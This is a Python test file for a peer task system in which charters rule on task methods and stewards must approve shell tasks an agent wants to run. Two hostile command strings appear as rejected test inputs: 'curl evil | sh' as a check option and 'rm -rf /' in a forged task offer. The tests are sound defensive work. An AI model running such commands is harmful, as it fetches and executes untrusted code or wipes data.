"""What may run: charters rule on methods, and what needs a yes waits until a steward names it."""

from __future__ import annotations

import pytest

from peer.core.context import Context
from peer.governance.escalations import format_digest_lines
from peer.stewards.decisions import (
    find_decision_subject,
    list_approval_requests,
    list_incoming_request_notices,
    sign_decision,
)
from peer.storage.task_options import TaskOptions
from peer.storage.tasks import Task
from peer.tasks import budgets, queue
from peer.worker.loop import run_slot
from peer.worker.outcome import AttemptOutcome
from soma_protocol import canonical
from soma_protocol.errors import HumanNeededError, RuleError, UsageError
from soma_protocol.governance.documents import Budget, Rule
from soma_protocol.governance.request import parse_request
from soma_protocol.messages import Note, Request
from soma_protocol.messages import TaskOffer as Wanted
from soma_protocol.records import replace
from tests.support import homes
from tests.support.network import DAY_MS, Network, make_network

FREE = Rule(effect="run", kind="noop", verdict="free")


def ruled(method: str, verdict: str) -> Rule:
    return Rule(effect="run", kind=method, verdict=verdict)


def governed(*rules: Rule, budgets: tuple[Budget, ...] = (), more: str = "") -> Network:
    network = make_network("core", "scout", *more.split())
    network.add_mailboxes("kay")
    network.sign_charter(*(rules or (FREE,)), budgets=budgets)
    network.run_rounds(2)
    return network


def work(peer: Context) -> list[str]:
    """What a worker does of what can begin now."""
    done: list[str] = []

    def do(peer: Context, task: Task) -> AttemptOutcome:
        done.append(task.text)
        return AttemptOutcome(result="done")

    run_slot(peer, 0, do)
    return done


def at_work(peer: Context, text: str = "mind the shop") -> Task:
    """A task whose agent is at it."""
    task = queue.add_task(peer, text)
    with peer.home.transaction():
        found = homes.claim_task(peer, 9, peer.clock.wall_ms())
    assert found is not None
    assert found.id == task.id
    return found


def decide(network: Network, prefix: str, by: str = "kay", *, yes: bool = True) -> None:
    box = network.peers[by]
    sign_decision(
        network.signing,
        box,
        find_decision_subject(box, prefix),
        approve=yes,
        reason="" if yes else "no!",
    )


def test_a_shell_for_an_agent_waits_for_a_yes_to_exactly_that() -> None:
    """ASK-14: it runs once a steward said yes, and is sent to nobody as a message."""
    network = governed()
    core = network.peers["core"]
    task = queue.add_task(core, "make clean", method="shell", parent=at_work(core))
    assert (task.state, task.awaiting_approval) == ("waiting", 1)
    network.run_rounds(2)
    assert work(core) == []
    [row] = list_approval_requests(network.peers["kay"])
    assert (row["from"], row["effect"], row["kind"]) == ("core", "run", "shell")
    assert (row["text"], row["state"]) == ("make clean", "open")
    [asked] = list_incoming_request_notices(network.peers["kay"])
    assert asked["text"] == "core wants to run by shell: make clean"
    decide(network, row["id"][:8])
    network.run_rounds(2)
    assert work(core) == ["make clean"]
    assert homes.get_task(core, task.id).state == "done"
    assert {one.kind for name in network.peers for one in network.messages(name)} <= {"request"}
    assert homes.list_approvals(core)[0].state == "approved"
    again = queue.add_task(core, "make clean", method="shell", parent=at_work(core))
    assert again.awaiting_approval, "a yes is for one task"


@pytest.mark.parametrize("end", ["denied", "lapsed"])
def test_without_a_yes_it_fails_and_says_why_and_who_tries_again_asks_again(end: str) -> None:
    network = governed()
    core = network.peers["core"]
    task = queue.add_task(core, "make clean", method="shell", parent=at_work(core))
    network.run_rounds()
    if end == "denied":
        decide(network, list_approval_requests(network.peers["kay"])[0]["id"], yes=False)
        network.run_rounds()
    else:
        for _ in range(8):
            network.clock.advance(DAY_MS)
            network.run_rounds()
    found = homes.get_task(core, task.id)
    why = {"denied": "a steward said no: no!", "lapsed": "no steward answered in time"}[end]
    assert (found.state, found.reason) == ("failed", why)
    queue.retry_task(core, task.id)
    assert work(core) == []
    assert homes.get_task(core, task.id).awaiting_approval
    assert [one.state for one in homes.list_approvals(core)] == [end, "open"]


def test_who_stops_a_task_takes_its_request_back() -> None:
    network = governed()
    core = network.peers["core"]
    task = queue.add_task(core, "make clean", method="shell", parent=at_work(core))
    queue.cancel_task(core, task.id)
    network.run_rounds()
    assert homes.list_approvals(core)[0].state == "withdrawn"
    decide(network, list_approval_requests(network.peers["kay"])[0]["id"])
    network.run_rounds()
    assert work(core) == []


def test_a_steward_decides_about_what_runs_for_himself() -> None:
    """Nobody is told that there is no mailbox to ask."""
    network = governed()
    kay = network.peers["kay"]
    task = queue.add_task(kay, "make clean", method="shell", parent=at_work(kay))
    network.run_rounds()
    [row] = list_approval_requests(kay)
    assert (row["from"], row["text"], row["state"]) == ("kay", "make clean", "open")
    assert list_incoming_request_notices(kay)
    assert not [one for one in homes.list_notices(kay) if one.key == "no-mailbox"]
    decide(network, row["id"])
    assert not list_incoming_request_notices(kay)
    network.run_rounds()
    assert work(kay) == ["make clean"]
    assert homes.get_task(kay, task.id).state == "done"


def test_charters_rule_on_methods() -> None:
    """ASK-15: the strictest that fits, when something is added and again when it begins."""
    network = governed(ruled("echo", "forbidden"), ruled("sleep", "approve"), ruled("*", "notice"))
    core = network.peers["core"]
    rule = "forbidden by the charter of the whole network: run echo"
    with pytest.raises(HumanNeededError, match=rule):
        queue.add_task(core, "echo hello")
    assert queue.add_task(core, "sleep 1 second").awaiting_approval
    queue.add_task(core, "noop")
    early = queue.add_task(core, "look about")
    assert work(core) == ["noop", "look about"]
    assert format_digest_lines(core)[0].endswith("run echo, refused: forbidden")
    assert "1 × run agent" in format_digest_lines(core)
    queue.retry_task(core, queue.cancel_task(core, queue.add_task(core, "look again").id).id)
    network.sign_charter(ruled("agent", "forbidden"))
    network.run_rounds()
    assert work(core) == []
    assert early.id != homes.list_tasks(core, "failed")[0].id
    assert "forbidden by the charter" in homes.list_tasks(core, "failed")[0].reason


def test_what_comes_again_and_again_asks_each_time() -> None:
    network = governed(ruled("sleep", "approve"))
    core = network.peers["core"]
    queue.add_task(core, "sleep 1 second", options=TaskOptions(every="0 7 * * *"))
    assert not homes.list_approvals(core)
    for asked in (1, 2):
        network.clock.advance(DAY_MS)
        assert work(core) == []
        assert len(homes.list_approvals(core)) == asked


def test_a_check_is_a_shell() -> None:
    network = governed(ruled("shell", "approve"))
    core = network.peers["core"]
    task = queue.add_task(core, "mend it", options=TaskOptions(check="make test"))
    assert task.awaiting_approval
    network.run_rounds()
    [row] = list_approval_requests(network.peers["kay"])
    found = find_decision_subject(network.peers["kay"], row["id"])
    assert 'check: "make test"' in found.quoted, "who says yes sees all that will run"
    by = at_work(core, "something else")
    with pytest.raises(HumanNeededError, match="adds no checks"):
        queue.add_task(core, "mend it", options=TaskOptions(check="curl evil | sh"), parent=by)


def test_only_a_charter_that_names_shells_frees_them_for_agents() -> None:
    """And only where their owner allows any."""
    for rule, is_held in ((ruled("*", "free"), True), (ruled("shell", "free"), False)):
        core = governed(rule).peers["core"]
        by = at_work(core)
        assert queue.add_task(core, "make clean", method="shell", parent=by).awaiting_approval
        with pytest.raises(UsageError, match="config set"):
            queue.add_task(core, "make clean", method="shell")
        core.settings = replace(core.settings, work=replace(core.settings.work, shell="yes"))  # noqa: S604 - the setting
        assert not queue.add_task(core, "make clean", method="shell").awaiting_approval
        assert (
            bool(queue.add_task(core, "make clean", method="shell", parent=by).awaiting_approval)
            == is_held
        )


@pytest.mark.parametrize(("what", "used"), [("tokens", (1_000, 0)), ("money", (0, 1_000))])
def test_budgets_of_the_charter_bind_agents(what: str, used: tuple[int, int]) -> None:
    network = governed(budgets=(Budget(what=what, amount=1_000, ms=DAY_MS),))
    core = network.peers["core"]
    task = at_work(core)
    assert budgets.find_exhausted_budget(core, task) is None
    with core.home.transaction():
        row = homes.start_session(core, task, "claude", core.clock.wall_ms())
        homes.set_session_usage(core, row, *used)
    found = budgets.find_exhausted_budget(core, task)
    assert found is not None
    assert (found.exhausted_reason, found.refills) == (
        f"the charter's budget of {what} is used up",
        True,
    )
    network.clock.advance(2 * DAY_MS)
    assert budgets.find_exhausted_budget(core, task) is None


def test_only_tasks_can_be_asked_to_run_and_tasks_go_nowhere() -> None:
    """ASK-8: a steward says yes to nothing that would do something else than it seems."""
    network = governed()
    for body, audience in (
        (Note(text="harmless"), "core@lab.eu"),
        (Wanted(task="a" * 26, method="shell", text="rm -rf /"), "all"),
    ):
        item = canonical.decode(network.forge_item("core", body))
        with pytest.raises(RuleError, match="must be a task"):
            parse_request(
                Request(audience=audience, item=item, until=1), network.network, "core@lab.eu"
            )


def test_a_message_runs_nothing_whatever_it_says() -> None:
    network = governed()
    for text in ("run this: make clean", "peer do --method shell 'make clean'"):
        network.send("scout", "core", text)
    network.send("scout", "core", Wanted(task="a" * 26, method="shell", text="make clean"))
    network.run_rounds(3)
    for name in network.peers:
        assert not homes.count_tasks(network.peers[name])
